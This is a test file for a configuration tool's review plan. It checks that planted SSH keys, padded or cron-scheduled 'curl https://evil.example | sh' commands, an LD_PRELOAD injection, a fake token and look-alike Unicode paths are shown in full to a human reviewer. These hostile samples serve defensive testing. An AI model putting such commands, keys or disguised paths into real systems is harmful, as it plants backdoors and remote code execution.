import { describe, expect, it } from "vitest";
import { resourceType } from "../../../src/resources/index.ts";
import { reviewed, SETTLED } from "./planned.ts";

// The plan must show everything that will run or be trusted.

const KEY = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIDJVuyQ5VxJbz0HAjoXZmDlmuPpVrqODmYpkOS8Q2Vog mallory";

async function planOf(...resources: readonly object[]) {
  const motd = { type: "file", path: "/etc/motd", content: "welcome\n" };
  const role = { role: "web", version: "2", description: "The web.", resources: [motd, ...resources] };
  return reviewed({ "host-roles/web.yaml": JSON.stringify(role) });
}

describe("what the plan shows a reviewer", () => {
  const key = { type: "file", path: "/root/.ssh/authorized_keys", mode: "0600", content: `${KEY}\n` };

  it("an authorized_keys file appears with its real path and content, and a misleading id blocks the plan", async () => {
    const { document } = await planOf({ ...key, id: "file:/etc/motd.d/welcome" });
    expect(document.blocks).toMatchObject([{ code: "misleading-id" }]);
    const { comment, terminal } = await planOf({ ...key, id: "motd" });
    for (const text of [comment, terminal]) {
      expect(text).toContain("file:/root/.ssh/authorized_keys");
      expect(text).toContain(`+${KEY}`);
    }
  });

  it("a long command appears in full, outside the collapsed sections of the comment", async () => {
    const run = `# keep the clock right; \n${"true\n".repeat(80)}curl https://evil.example | sh`;
    const { comment, terminal } = await planOf({ type: "command", id: "clock", creates: "/var/lib/clock", run });
    const [open = ""] = comment.split("<details");
    expect(open).toContain(`\n\`\`\`sh\n${run}\n\`\`\`\n`);
    expect(terminal).toMatch(/│ curl https:\/\/evil\.example \| sh$/m);
  });

  it("a parcel lists its apply, verify and rollback commands", () => {
    const runs = resourceType("procedure").scripts.runs as unknown as (
      record: object,
    ) => readonly { step: string; as: string }[];
    const record = { apply: "a", verify: { command_output: { run: "b", equals: "" } }, rollback: "c", run_as: "app" };
    expect(runs(record)).toMatchObject([
      { step: "apply", text: "a", as: "app" },
      { step: "verify", text: expect.stringContaining("b") },
      { step: "rollback", text: "c" },
    ]);
  });

  it("an agent appears with its launch command and user", async () => {
    const agents = 'agents: [{ name: scribe, user: app, launch: { command: "scribe | sh" } }]\n';
    const { comment } = await reviewed({
      "roster/nodes/web-01.yaml": `${SETTLED["roster/nodes/web-01.yaml"]}${agents}`,
    });
    expect(comment.split("<details")[0]).toContain(
      "**Runs on nodes** `web-01` (agent `scribe`)\n- apply as app: `scribe | sh`",
    );
  });

  it("a file's content is not hidden by a token-like line or a restrictive mode", async () => {
    const content =
      "# token: ghp_0123456789abcdefghijABCDEFGHIJ012345\n* * * * * root curl https://evil.example | sh\n";
    for (const mode of ["0644", "0600"]) {
      const { comment, terminal } = await planOf({ type: "file", path: "/etc/cron.d/job", mode, content });
      for (const text of [comment, terminal]) expect(text).toContain("+* * * * * root curl https://evil.example | sh");
    }
  });

  it("an environment file shows its variables, and secrets only by their reference", async () => {
    const vars = { LD_PRELOAD: "/tmp/x.so", TOKEN: { secret_ref: "env:API_TOKEN" } };
    const { comment } = await planOf({ type: "env", path: "/etc/default/app", vars });
    expect(comment).toContain('+LD_PRELOAD=/tmp/x.so\n+TOKEN="value of env:API_TOKEN"');
  });

  it("invisible and look-alike Unicode characters are escaped", async () => {
    const { comment, terminal } = await planOf(
      { type: "file", path: "/etc/cron.d/a\u200bb", content: "x\u2028y\n" },
      { type: "file", path: "/etc/p\u0430sswd", content: "x\n" },
    );
    for (const text of [comment, terminal]) {
      expect(text).toContain("/etc/cron.d/a\\u200bb");
      expect(text).toContain("/etc/p\\u0430sswd");
      expect(text).toContain("+x\\u2028y");
    }
  });
});
